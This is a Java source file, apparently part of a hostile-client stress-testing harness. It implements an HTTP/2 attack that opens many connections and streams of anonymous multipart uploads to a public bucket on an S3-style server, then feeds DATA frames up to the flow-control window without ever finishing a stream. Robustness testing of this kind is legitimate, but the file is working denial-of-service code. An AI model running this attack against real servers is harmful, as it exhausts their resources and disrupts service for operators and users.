package dev.anvil.hostile;

import java.io.ByteArrayOutputStream;
import java.io.IOException;
import java.nio.ByteBuffer;
import java.time.Duration;
import java.util.ArrayList;
import java.util.List;
import java.util.SplittableRandom;

/** Anonymous uploads over HTTP/2 that send as much as the flow control allows, and never end. */
final class UnfinishedStreams implements Attack {
    private static final int CONNECTIONS = 40;
    private static final int STREAMS = 100;
    private static final int FIRST_WINDOW = 65_535;
    private static final int FRAME = 16 << 10;
    private static final int FRAMES_PER_STREAM = 15;
    private static final int WINDOW_UPDATE = 8;
    private static final int ACK = 1;
    private static final Duration STEP = Duration.ofMillis(5);

    private final Target target;

    UnfinishedStreams(Target target) {
        this.target = target;
    }

    /** A connection with the number of bytes that the server still accepts on it. */
    private static final class Client {
        private final RawConnection connection;
        private byte[] unparsed = new byte[0];
        private long window = FIRST_WINDOW;
        private int frames;

        Client(RawConnection connection) {
            this.connection = connection;
        }

        void send(byte[] data) throws IOException {
            readWindow();
            ByteArrayOutputStream out = new ByteArrayOutputStream();
            while (window >= FRAME && frames < FRAMES_PER_STREAM * STREAMS && out.size() < 1 << 20) {
                Http2Frames.frame(out, Http2Frames.DATA, 0, 2 * (frames++ % STREAMS) + 1, data);
                window -= FRAME;
            }
            connection.send(out.toByteArray());
        }

        private void readWindow() throws IOException {
            byte[] received = connection.readAvailable();
            ByteBuffer frames = ByteBuffer.allocate(unparsed.length + received.length)
                    .put(unparsed)
                    .put(received)
                    .flip();
            while (frames.remaining() >= 9) {
                int lengthAndType = frames.getInt(frames.position());
                int length = lengthAndType >>> 8;
                if (frames.remaining() < 9 + length) {
                    break;
                }
                int type = lengthAndType & 0xff;
                if (type == WINDOW_UPDATE && frames.getInt(frames.position() + 5) == 0) {
                    window += frames.getInt(frames.position() + 9);
                } else if (type == Http2Frames.SETTINGS && frames.get(frames.position() + 4) != ACK) {
                    // Larger windows for streams apply only after the confirmation.
                    ByteArrayOutputStream confirmation = new ByteArrayOutputStream();
                    Http2Frames.frame(confirmation, Http2Frames.SETTINGS, ACK, 0, new byte[0]);
                    connection.send(confirmation.toByteArray());
                }
                frames.position(frames.position() + 9 + length);
            }
            unparsed = new byte[frames.remaining()];
            frames.get(unparsed);
        }
    }

    @Override
    public void round(SplittableRandom random, Deadline deadline) throws IOException {
        byte[] heads = heads();
        byte[] data = new byte[FRAME];
        random.nextBytes(data);
        List<Client> clients = new ArrayList<>();
        try {
            while (!deadline.hasPassed()) {
                while (clients.size() < CONNECTIONS) {
                    clients.add(new Client(new RawConnection(target.s3Port(clients.size())).send(heads)));
                }
                for (Client client : List.copyOf(clients)) {
                    try {
                        client.send(data);
                    } catch (IOException _) {
                        client.connection.close();
                        clients.remove(client);
                    }
                }
                deadline.pause(STEP);
            }
        } finally {
            for (Client client : clients) {
                client.connection.close();
            }
        }
    }

    private byte[] heads() throws IOException {
        ByteArrayOutputStream head = new ByteArrayOutputStream();
        Http2Frames.literal(head, ":method", "POST");
        Http2Frames.literal(head, ":scheme", "http");
        Http2Frames.literal(head, ":path", "/" + Target.PUBLIC_BUCKET);
        Http2Frames.literal(head, ":authority", target.s3().getAuthority());
        Http2Frames.literal(head, "content-type", "multipart/form-data; boundary=b");
        Http2Frames.literal(head, "content-length", "100000000");
        ByteArrayOutputStream out = new ByteArrayOutputStream();
        out.write(Http2Frames.PREFACE);
        Http2Frames.frame(out, Http2Frames.SETTINGS, 0, 0, new byte[0]);
        for (int i = 0; i < STREAMS; i++) {
            Http2Frames.frame(out, Http2Frames.HEADERS, Http2Frames.END_HEADERS, 2 * i + 1, head.toByteArray());
        }
        return out.toByteArray();
    }
}
